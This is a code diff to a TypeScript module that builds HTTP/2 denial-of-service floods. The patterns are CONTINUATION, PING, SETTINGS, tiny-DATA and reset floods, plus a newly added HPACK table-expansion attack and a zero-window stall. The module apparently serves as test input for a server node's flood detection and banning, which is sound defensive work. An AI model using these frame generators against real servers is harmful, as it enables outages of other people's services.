@@ -9,8 +9,6 @@ export interface Http2Flood {
   readonly first: Uint8Array
   /** Sent next, endlessly. `index` counts from 0. */
   readonly next: (index: number) => Uint8Array
-  /** A browser with too many cookies begins alike, so the node closes without a ban. */
-  readonly mayBeAccident?: boolean
 }
 
 /** The frames or streams of one write, which is about the size of one read of a node. */
@@ -18,6 +16,7 @@ const FRAMES = 2_000
 const STREAMS = 200
 
 const STREAM_ID_OFFSET = 5
+const FRAME_HEAD_BYTES = 9
 
 function fields(method: string, endpoint: string): readonly Http2Field[] {
   return [
@@ -43,6 +42,18 @@ function onNewStreams(request: readonly Uint8Array[]): Http2Flood['next'] {
     }
     return chunk
   }
+}
+
+/** A head that puts a field of 3,000 bytes into the table of HPACK, and names it 19 times more. */
+function expanding(head: readonly Http2Field[]): Uint8Array {
+  const first = frames.head(1, head)
+  const frame = Buffer.concat([
+    frames.head(1, [...head, ['x', 'y'.repeat(3_000)]]),
+    Buffer.alloc(19, 0x80 | 62),
+  ])
+  frame[first.length] = 0x40
+  frame.writeUIntBE(frame.length - FRAME_HEAD_BYTES, 0, 3)
+  return frame
 }
 
 /** Everything that a client sends before its first request. */
@@ -85,13 +96,19 @@ export function http2Floods(endpoint = ENDPOINT): readonly Http2Flood[] {
     },
     {
       name: 'header list size',
-      mayBeAccident: true,
       first: frames.head(1, post, { continues: true }),
       next: same(frames.continuation(1, [['x', 'y'.repeat(1_000)]], { continues: true })),
     },
     { name: 'PING', first: none, next: same(frames.ping()) },
     { name: 'SETTINGS', first: none, next: same(frames.settings([[4, 65_535]])) },
     { name: 'empty DATA', first: open, next: same(frames.data(1, '')) },
+    { name: 'tiny DATA', first: open, next: same(frames.data(1, 'x')) },
+    { name: 'HPACK expansion', first: none, next: onNewStreams([expanding(post)]) },
+    {
+      name: 'zero windows',
+      first: frames.settings([[4, 0]]),
+      next: onNewStreams([frames.head(1, fields('GET', endpoint), { end: true })]),
+    },
     { name: 'PRIORITY', first: open, next: same(frames.priority(1, 3)) },
     { name: 'WINDOW_UPDATE', first: open, next: same(frames.windowUpdate(1, 1)) },
     { name: 'RST_STREAM', first: open, next: same(frames.reset(1, 8)) },
